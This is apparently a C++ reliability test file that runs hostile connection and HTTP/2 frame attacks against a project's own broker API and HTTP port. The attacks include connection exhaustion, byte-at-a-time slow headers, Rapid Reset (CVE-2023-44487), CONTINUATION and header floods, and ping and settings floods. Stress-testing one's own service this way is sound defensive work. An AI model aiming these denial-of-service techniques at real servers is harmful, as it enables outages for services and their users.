// Connections and frames that no library would send, to the API and to the HTTP port.

#include <algorithm>
#include <thread>
#include <utility>

#include "absl/time/clock.h"
#include "fmt/format.h"
#include "tests/reliability/hostile/attacks.h"
#include "tests/reliability/hostile/raw_http2.h"

namespace penstock::hostile {
namespace {

constexpr const char* kGetStatus = "/penstock.v1.AdminService/GetStatus";
constexpr const char* kEnqueue = "/penstock.v1.TaskService/Enqueue";

// Tries to keep `count` connections to `port` in the state that `begin` brings them to; those that were closed begin
// anew. `again` is sent on each of them again and again. `addresses`: from how many they come.
std::string Hold(const Target& target, int port, size_t count, const std::string& begin, const std::string& again = "",
                 size_t addresses = 1) {
  std::vector<RawConnection> connections;
  size_t made = 0, held = 0;
  const auto count_held = [&] {
    std::erase_if(connections, [](RawConnection& connection) { return !connection.Swallow(); });
    held = std::max(held, connections.size());
  };
  while (!target.stop) {
    count_held();
    while (connections.size() < count && !target.stop) {
      RawConnection connection(port, addresses == 1 ? kStranger : fmt::format("127.0.1.{}", made % addresses));
      if (!connection.connected()) break;
      ++made;
      connection.Send(begin);
      connections.push_back(std::move(connection));
    }
    for (RawConnection& connection : connections) {
      if (!again.empty()) connection.Send(again);
    }
    absl::SleepFor(absl::Milliseconds(20));
  }
  count_held();
  return fmt::format("{} connections begun, at most {} held", made, held);
}

// 200 connections that say this a byte at a time.
std::string Dribble(const Target& target, int port, const std::string& whole) {
  std::vector<std::pair<RawConnection, size_t>> connections;
  size_t bytes = 0;
  while (!target.stop) {
    while (connections.size() < 200 && !target.stop) connections.emplace_back(RawConnection(port), 0);
    for (auto& [connection, at] : connections) {
      if (at < whole.size() && connection.Send(whole.substr(at, 1))) ++at, ++bytes;
    }
    std::erase_if(connections, [](auto& pair) { return !pair.first.Swallow(); });
    absl::SleepFor(absl::Milliseconds(10));
  }
  return fmt::format("{} bytes, one by one", bytes);
}

// Says `begin` and then `burst` without end, and reads nothing. A connection that takes no more is held, and the next
// one begun.
std::string Pour(const Target& target, int port, const std::string& begin, const std::string& burst) {
  std::vector<RawConnection> held;
  uint64_t bytes = 0, connections = 0;
  while (!target.stop) {
    RawConnection connection(port);
    ++connections;
    if (connection.Send(begin)) {
      while (!target.stop && connection.Send(burst)) bytes += burst.size();
    }
    if (held.size() < 100) held.push_back(std::move(connection));
    absl::SleepFor(absl::Milliseconds(5));  // who is refused takes no processor from the broker
  }
  return fmt::format("{} MB on {} connections", bytes / 1'000'000, connections);
}

// Calls that are opened and reset at once, on so many connections at a time.
std::string RapidReset(const Target& target, int at_a_time) {
  std::atomic<uint64_t> calls = 0, connections = 0;
  const auto attack = [&] {
    while (!target.stop) {
      RawConnection connection(target.port);
      ++connections;
      if (!connection.Send(Preface())) continue;
      for (uint32_t stream = 1; stream < 0x7fffff00 && !target.stop;) {
        std::string burst;
        for (int i = 0; i < 100; ++i, stream += 2) {
          burst += CallHeaders(stream, kGetStatus);
          burst += ResetFrame(stream);
        }
        if (!connection.Send(burst) || !connection.Swallow()) break;
        calls += 100;
      }
      absl::SleepFor(absl::Milliseconds(5));  // who is refused takes no processor from the broker
    }
  };
  std::vector<std::thread> threads;
  for (int i = 0; i < at_a_time; ++i) threads.emplace_back(attack);
  for (std::thread& thread : threads) thread.join();
  return fmt::format("{} calls opened and reset on {} connections", calls.load(), connections.load());
}

// Answers that nobody takes: the window of each stream is zero.
std::string UnreadAnswers(const Target& target) {
  std::vector<RawConnection> connections;
  uint64_t calls = 0;
  while (!target.stop) {
    if (connections.size() < 50) {
      RawConnection connection(target.port);
      std::string bytes = Preface(0);
      for (uint32_t stream = 1; stream < 200; stream += 2) {
        bytes += CallHeaders(stream, kGetStatus) + DataFrames(stream, MessagePrefix(0), true);
        ++calls;
      }
      connection.Send(bytes);
      connections.push_back(std::move(connection));
    }
    absl::SleepFor(absl::Milliseconds(20));
  }
  return fmt::format("{} calls whose answers stay", calls);
}

std::string Times(int count, const std::string& text) {
  std::string all;
  for (int i = 0; i < count; ++i) all += text;
  return all;
}

std::vector<Attack> OnTheApi() {
  const std::string giant = Preface() + CallHeaders(1, kEnqueue) + DataFrames(1, MessagePrefix(1 << 30), false);
  return {
      {"silent", "10,000 connections from one address that say nothing",
       [](const Target& target) { return Hold(target, target.port, 10'000, ""); }},
      {"silent_crowd", "10,000 connections from 20 addresses that say nothing",
       [](const Target& target) { return Hold(target, target.port, 10'000, "", "", 20); }},
      {"preface", "1,000 connections that say the preface, open a call and are silent",
       [](const Target& target) { return Hold(target, target.port, 1'000, Preface() + CallHeaders(1, kGetStatus)); }},
      {"dribble", "200 connections whose headers come a byte at a time",
       [](const Target& target) { return Dribble(target, target.port, Preface() + CallHeaders(1, kGetStatus)); }},
      {"giant", "100 connections that declare a message of 1 GiB and send it",
       [giant](const Target& target) {
         return Hold(target, target.port, 100, giant, DataFrames(1, std::string(16'000, 'x'), false));
       }},
      {"garbage", "100 connections that send what is no HTTP/2",
       [](const Target& target) { return Hold(target, target.port, 100, std::string(20'000, '\x07')); }},
      {"rapid_reset", "calls that are opened and reset at once, on one connection (CVE-2023-44487)",
       [](const Target& target) { return RapidReset(target, 1); }},
      {"rapid_reset_crowd", "the same on 32 connections at a time",
       [](const Target& target) { return RapidReset(target, 32); }},
      {"continuation", "headers without end, in small fields",
       [](const Target& target) {
         return Pour(target, target.port, Preface() + OpenHeaders(1, kGetStatus),
                     ContinuationFrame(1, Times(3'000, SmallField())));
       }},
      {"endless_field", "a header of 1 GiB (CVE-2023-33953)",
       [](const Target& target) {
         return Pour(target, target.port, Preface() + OpenHeaders(1, kGetStatus) + ContinuationFrame(1, GiantField()),
                     ContinuationFrame(1, std::string(16'000, 'x')));
       }},
      {"pings", "pings as fast as they can be sent",
       [](const Target& target) { return Pour(target, target.port, Preface(), Times(1'000, PingFrame())); }},
      {"settings", "settings as fast as they can be sent, whose acknowledgements are not read",
       [](const Target& target) { return Pour(target, target.port, Preface(), Times(1'000, SettingsFrame())); }},
      {"unread", "5,000 calls whose answers are never taken", UnreadAnswers},
  };
}

std::vector<Attack> OnTheHttpPort() {
  const std::string scrape = "GET /metrics HTTP/1.1\r\nHost: x\r\n\r\n";
  return {
      {"http_silent", "10,000 connections to the HTTP port that say nothing",
       [](const Target& target) { return Hold(target, target.http_port, 10'000, ""); }},
      {"http_slow", "200 connections to it whose headers come a byte at a time",
       [](const Target& target) {
         return Dribble(target, target.http_port, "GET /healthz HTTP/1.1\r\nX: " + std::string(1 << 20, 'x'));
       }},
      {"http_head", "headers without end to it",
       [](const Target& target) {
         return Pour(target, target.http_port, "GET /healthz HTTP/1.1\r\n", Times(1'000, "X: xxxxxxxxxxxxxxxx\r\n"));
       }},
      {"http_garbage", "requests to it with garbage between them, one behind the other",
       [scrape](const Target& target) {
         return Pour(target, target.http_port, "", Times(50, scrape + "\x16\x03\x01 \xff\r\n\r\n"));
       }},
      {"http_unread", "scrapes one behind the other, whose answers are never taken",
       [scrape](const Target& target) { return Pour(target, target.http_port, "", Times(1'000, scrape)); }},
  };
}

}  // namespace

std::vector<Attack> ConnectionAttacks() {
  std::vector<Attack> attacks = OnTheApi();
  for (Attack& attack : OnTheHttpPort()) attacks.push_back(std::move(attack));
  return attacks;
}

}  // namespace penstock::hostile
